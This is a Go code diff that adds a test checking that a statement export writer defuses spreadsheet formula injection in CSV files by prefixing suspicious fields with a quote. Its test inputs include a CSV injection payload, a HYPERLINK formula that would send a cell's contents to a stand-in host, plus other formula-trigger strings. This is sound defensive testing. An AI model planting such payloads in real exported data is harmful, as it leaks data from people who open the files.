@@ -2,6 +2,7 @@ package statement
 
 import (
 	"context"
+	"encoding/csv"
 	"encoding/xml"
 	"io/fs"
 	"iter"
@@ -235,6 +236,47 @@ func TestDaysShareOutTheCycles(t *testing.T) {
 	}{{cast.Today - 1, 1, 0, false}, {cast.Today, 1, 143, false}, {cast.Today + 1, 144, 431, false}, {cast.Today + 2, 432, 500, true}, {cast.Today + 3, 720, 500, true}} {
 		if got, ok := Day(net, c.day, 500); got != (Period{c.first, c.last, c.day, c.interim}) || ok != (c.first <= c.last) {
 			t.Errorf("%d has %+v", c.day, got)
+		}
+	}
+}
+
+// pestered is a member whose counterparty chooses its name and its ids.
+type pestered struct {
+	history
+	text string
+}
+
+func (pestered) Balances(context.Context, protocol.Group, uint64) ([]client.Balance, error) {
+	return nil, nil
+}
+
+func (p pestered) Movements(context.Context, protocol.Group, uint64, uint64) iter.Seq2[client.Movement, error] {
+	return all(
+		client.Movement{Cycle: 4, Kind: "transfer", ID: p.text, Counterparty: p.text, Asset: "CASH", Amount: 1},
+		client.Movement{Cycle: 4, Kind: "withdrawal", ID: "w", Asset: "CASH", Amount: -1})
+}
+
+func (p pestered) Outcomes(context.Context, client.Cursor, uint64) iter.Seq2[client.Page, error] {
+	return all(client.Page{Outcomes: []client.Outcome{{
+		Identity: protocol.Identity{Buyer: p.text, Seller: p.text, TradeID: p.text},
+		Status:   client.Status{Shortfall: client.Shortfall{Member: p.text}},
+	}}})
+}
+
+func TestNobodyCanPutAFormulaInAnothersStatement(t *testing.T) {
+	for _, text := range []string{`=HYPERLINK("http://x.example/"&E2)`, "+1+1", "-1+1", "@SUM(1)", " =1", "'quoted"} {
+		s := &Statement{Source: pestered{text: text}, Network: cast.New().Net, Period: Period{First: 4, Last: 4}, Dir: t.TempDir()}
+		if err := s.Write(t.Context(), "csv"); err != nil {
+			t.Fatal(err)
+		}
+		var fields []string
+		for _, name := range []string{"accounts.csv", "outcomes.csv"} {
+			data, _ := os.ReadFile(filepath.Join(s.Dir, name))
+			rows, _ := csv.NewReader(strings.NewReader(string(data))).ReadAll()
+			fields = append(fields, slices.Concat(rows...)...)
+		}
+		if slices.Contains(fields, text) || !slices.Contains(fields, "'"+text) || !slices.Contains(fields, "-1") {
+			t.Errorf("with %q, the fields are %q", text, fields)
 		}
 	}
 }
